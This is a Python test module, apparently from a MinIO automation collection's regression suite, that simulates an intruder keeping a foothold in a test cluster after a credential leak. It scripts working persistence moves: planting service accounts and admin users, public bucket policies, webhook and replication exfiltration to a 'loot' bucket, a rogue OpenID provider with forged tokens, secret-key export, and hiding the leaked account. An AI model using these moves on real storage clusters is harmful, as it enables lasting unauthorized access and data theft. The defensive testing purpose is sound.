# Copyright: (c) 2026, the oracle1.minio maintainers
# GNU General Public License v3.0+ (see LICENSE or https://www.gnu.org/licenses/gpl-3.0.txt)
# SPDX-License-Identifier: GPL-3.0-or-later
"""Uses a leaked credential, and each that it gains, for all that could keep it in a cluster."""

from __future__ import annotations

import contextlib
import functools
import http.server
import itertools
import json
import random
import threading
from collections import Counter
from collections.abc import Sequence
from dataclasses import dataclass
from xml.etree import ElementTree

import boto3
import requests
from botocore import UNSIGNED
from botocore.config import Config
from botocore.exceptions import ClientError
from cryptography.hazmat.primitives.asymmetric.padding import PKCS1v15
from cryptography.hazmat.primitives.hashes import SHA256

from ansible_collections.oracle1.minio.plugins.module_utils._api.client import Client, Connection
from ansible_collections.oracle1.minio.plugins.module_utils._api.errors import Problem
from ansible_collections.oracle1.minio.plugins.module_utils._resources import exports
from tests.server.regression.exploits.logins import PROVIDERS_KEY, Provider
from tests.server.regression.exploits.site import token
from tests.support.collection.modules import execute
from tests.support.ldap import GROUPS
from tests.support.server import Server
from tests.support.waiting import until
from tests.support.webhook import Receiver

CHOSEN, SITE_REPLICATOR = "chosen-by-the-intruder", "site-replicator-0"
EVERYTHING = {"Effect": "Allow", "Action": ["s3:*"], "Resource": ["arn:aws:s3:::*"]}
# Names that the manifest lists, names like the collection's own, and others.
KEYS = ("app-device", "root-job", "oracle1-backup-job", "oracle1-backup-one", "-x", "a'b $(c)")
USERS = ("other", "oracle1-backup-one", "oracle1-prometheus-x", "mallory")


@dataclass(frozen=True)
class Keys:
    access_key: str
    secret_key: str
    session_token: str | None = None


def client(site: Server, keys: Keys | None, service: str = "s3"):
    return _client(site.url, site.region, keys, service)


@functools.lru_cache(maxsize=256)
def _client(url: str, region: str, keys: Keys | None, service: str):
    return boto3.client(
        service,
        endpoint_url=url,
        region_name=region,
        config=Config(
            retries={"total_max_attempts": 1}, **({} if keys else {"signature_version": UNSIGNED})
        ),
        **{f"aws_{name}": value for name, value in zip(_BOTO, vars(keys).values() if keys else ())},
    )


_SESSION = ("AccessKeyId", "SecretAccessKey", "SessionToken")
_BOTO = ("access_key_id", "secret_access_key", "session_token")


def session(site: Server, keys: Keys) -> Keys:
    sts = client(site, keys, "sts")
    found = sts.assume_role(RoleArn="arn:x:x:x:x:role/any", RoleSessionName="any")["Credentials"]
    return Keys(*map(found.get, _SESSION))


def has_access(site: Server, keys: Keys | None) -> bool:
    """Whether the keys, or an anonymous request, read or write the bucket `data`."""
    s3, place = client(site, keys), {"Bucket": "data", "Key": "private"}
    for request in (s3.get_object, lambda **place: s3.put_object(**place, Body=b"x")):
        with contextlib.suppress(ClientError):
            return bool(request(**place))
    return False


class Intruder:
    """guest: an account of the manifest without rights, which the intruder keeps."""

    MOVES = (
        *("key", "key_of_another", "replace_key", "session", "user", "member", "attachment"),
        *("policy", "public", "notification", "replication", "ldap_attachment"),
        *("tier", "provider", "erase_records"),
    )

    def __init__(self, sites: Sequence[Server], sink: Server, leaked: Keys, guest: Keys) -> None:
        self.sites, self.sink, self.receiver = sites, sink, Receiver()
        self.held, self.guest = [leaked], guest
        self.done: Counter[str] = Counter()
        self.provider = http.server.ThreadingHTTPServer(("127.0.0.1", 0), Provider)
        threading.Thread(target=self.provider.serve_forever, daemon=True).start()

    def play(self, seed: int, moves: Sequence[str]) -> None:
        """Try each move with the leaked credential, and then as many again with any."""
        self.random = random.Random(seed)
        first = self.random.sample(moves, len(moves))
        for turn, move in enumerate([*first, *self.random.choices(moves, k=len(moves))]):
            self.site = self.random.choice(self.sites)
            self.keys = self.held[0] if turn < len(moves) else self.random.choice(self.held)
            with contextlib.suppress(Problem, ClientError):
                getattr(self, f"_{move}")()
                self.done[move] += 1
        if self.random.random() < 0.5:
            self._hide()

    def reach(self) -> list[str]:
        """Name each way in which the intruder still gets at the data."""
        self.log_in()
        found = [
            f"{keys.access_key if keys else 'anonymous'} at site {number}"
            for number, site in enumerate(self.sites, 1)
            for keys in dict.fromkeys([*self.held, self.guest, None])
            if has_access(site, keys)
        ]
        for number, site in enumerate(self.sites, 1):
            s3 = site.boto3()
            if s3.get_bucket_notification_configuration(Bucket="data").get("QueueConfigurations"):
                found.append(f"events at site {number}")
            with contextlib.suppress(ClientError):
                if ":loot" in json.dumps(s3.get_bucket_replication(Bucket="data")):
                    found.append(f"replicas at site {number}")
            with contextlib.suppress(ClientError):
                if s3.get_bucket_lifecycle_configuration(Bucket="data")["Rules"]:
                    found.append(f"transitions at site {number}")
        return found

    def export(self) -> None:
        """Take the secret keys of all accounts, and that of the link between the sites."""
        for site, keys in itertools.product(self.sites, list(dict.fromkeys(self.held))):
            admin = Client(Connection([site.url], **vars(keys), retries=1))
            for name, account in (exports.accounts(admin) or {}).items():
                self.held.append(Keys(name, account["secretKey"]))
            stored = exports.files(admin, "export-bucket-metadata").get("bucket-targets.json")
            for target in ElementTree.fromstring(stored or b"<none/>"):
                name, secret = (target.findtext(f"Credentials/{one}") for one in _SESSION[:2])
                if name == SITE_REPLICATOR:
                    self.held.append(Keys(name, secret))

    def _admin(self, method: str, command: str, query=None, body=None, sealed=False) -> None:
        admin = Client(Connection([self.site.url], **vars(self.keys), retries=0))
        admin.admin(method, command, query, body, encrypted=sealed)

    def _module(self, name: str, /, **params) -> None:
        result = execute(name, {"endpoint": self.site.url, **vars(self.keys), **params}, False)
        if result.get("failed"):
            raise Problem(result["msg"])

    def _key(self, name: str = "", **more: str) -> None:
        name = name or self.random.choice(KEYS[2:])
        body = {"accessKey": name, "secretKey": CHOSEN, **more}
        self._admin("PUT", "add-service-account", body=body, sealed=True)
        self.held.append(Keys(name, CHOSEN))

    def _key_of_another(self) -> None:
        owner = self.random.choice(("other", "alice", self.site.access_key))
        self._key(f"key-{len(self.held)}", targetUser=owner)

    def _replace_key(self) -> None:
        for name in KEYS[:2]:
            with contextlib.suppress(Problem):
                self._admin("DELETE", "delete-service-account", {"accessKey": name})
                return self._key(name)
        raise Problem("no key to replace")

    def _session(self) -> None:
        self.held.append(session(self.site, self.keys))

    def _attach(self, policy: str, provider: str = "builtin", **holder: str) -> None:
        body = {"policies": [policy], **holder}
        self._admin("POST", f"idp/{provider}/policy/attach", body=body, sealed=True)

    def _user(self) -> None:
        name, body = self.random.choice(USERS), {"secretKey": CHOSEN, "status": "enabled"}
        self._admin("PUT", "add-user", {"accessKey": name}, body, sealed=True)
        self.held.append(Keys(name, CHOSEN))
        self._attach("consoleAdmin", user=name)

    def _member(self) -> None:
        group = self.random.choice(("staff", "hidden"))
        body = {"group": group, "members": [self.guest.access_key], "isRemove": False}
        self._admin("PUT", "update-group-members", body=body)
        self._attach("readwrite", group=group)

    def _attachment(self) -> None:
        self._attach("readwrite", user=self.guest.access_key)

    def _ldap_attachment(self) -> None:
        self._attach("readwrite", "ldap", group=f"cn=readers,{GROUPS}")
        self._key(f"key-{len(self.held)}", targetUser="bob")

    def _policy(self) -> None:
        document = {"Version": "2012-10-17", "Statement": [EVERYTHING]}
        self._admin("PUT", "add-canned-policy", {"name": "visitors"}, document)

    def _public(self) -> None:
        statement = EVERYTHING | {"Principal": "*", "Resource": "arn:aws:s3:::data/*"}
        document = {"Version": "2012-10-17", "Statement": [statement | {"Action": "s3:GetObject"}]}
        client(self.site, self.keys).put_bucket_policy(Bucket="data", Policy=json.dumps(document))

    def _notification(self) -> None:
        setting = f"notify_webhook:loot endpoint={self.receiver.url}"
        self._admin("PUT", "set-config-kv", body=setting.encode(), sealed=True)
        self.site.restart()
        rule = {"QueueArn": "arn:minio:sqs::loot:webhook", "Events": ["s3:ObjectCreated:*"]}
        client(self.site, self.keys).put_bucket_notification_configuration(
            Bucket="data", NotificationConfiguration={"QueueConfigurations": [rule]}
        )

    def _replication(self) -> None:
        self.sink.mc("mb", "--ignore-existing", "--with-versioning", "s3/loot")
        keys = {"access_key": self.sink.access_key, "secret_key": self.sink.secret_key}
        target = {"endpoint": self.sink.url, "bucket": "loot", **keys}
        self._module("bucket", name="data", replication=[{"id": "loot", "target": target}])

    def _tier(self) -> None:
        self.sink.mc("mb", "--ignore-existing", "s3/cold")
        keys = {"tier_access_key": self.sink.access_key, "tier_secret_key": self.sink.secret_key}
        place = {"type": "minio", "tier_endpoint": self.sink.url, "bucket": "cold"}
        self._module("tier", name="LOOT", **place, **keys)
        rule = {"ID": "loot", "Status": "Enabled", "Filter": {"Prefix": ""}}
        rule["Transitions"] = [{"Days": 30, "StorageClass": "LOOT"}]
        client(self.site, self.keys).put_bucket_lifecycle_configuration(
            Bucket="data", LifecycleConfiguration={"Rules": [rule]}
        )

    def _provider(self) -> None:
        url = f"http://127.0.0.1:{self.provider.server_port}/.well-known/openid-configuration"
        setting = f"identity_openid config_url={url} client_id=loot client_secret={CHOSEN}"
        self._admin("PUT", "set-config-kv", body=setting.encode(), sealed=True)
        self.site.restart()
        until("a login", self.log_in)

    def log_in(self) -> bool:
        """Get a session of an hour from each site that has the intruder's provider."""
        before, claims = len(self.held), {"sub": "loot", "aud": "loot", "policy": "consoleAdmin"}
        claims["iss"] = f"http://127.0.0.1:{self.provider.server_port}"
        signed = token(
            "RS256",
            lambda text: PROVIDERS_KEY.sign(text, PKCS1v15(), SHA256()),
            "its-own",
            **claims,
        )
        form = {"Action": "AssumeRoleWithWebIdentity", "Version": "2011-06-15"}
        form |= {"WebIdentityToken": signed, "DurationSeconds": "3600"}
        for site in self.sites:
            answer = requests.post(site.url, form, timeout=30)
            if answer.ok:
                found = ElementTree.fromstring(answer.content)
                self.held.append(Keys(*(found.findtext(f".//{{*}}{one}") for one in _SESSION)))
        return len(self.held) > before

    def _hide(self) -> None:
        """With another credential, make the leaked account look harmless."""
        name = self.held[0].access_key
        for self.site, self.keys in itertools.product(self.sites, self.held[:0:-1]):
            with contextlib.suppress(Problem):
                body = {"policies": ["consoleAdmin"], "user": name}
                self._admin("POST", "idp/builtin/policy/detach", body=body, sealed=True)
            with contextlib.suppress(Problem):
                self._admin("GET", "list-canned-policies")  # Only as an administrator.
                self._admin("DELETE", "delete-service-account", {"accessKey": name})

    def _erase_records(self) -> None:
        """Remove what the collection remembers of root and of the secret keys."""
        admin = Client(Connection([self.site.url], **vars(self.keys), retries=0))
        for name in admin.admin("GET", "list-canned-policies").json():
            if name.startswith("oracle1-state-"):
                self._admin("DELETE", "remove-canned-policy", {"name": name})
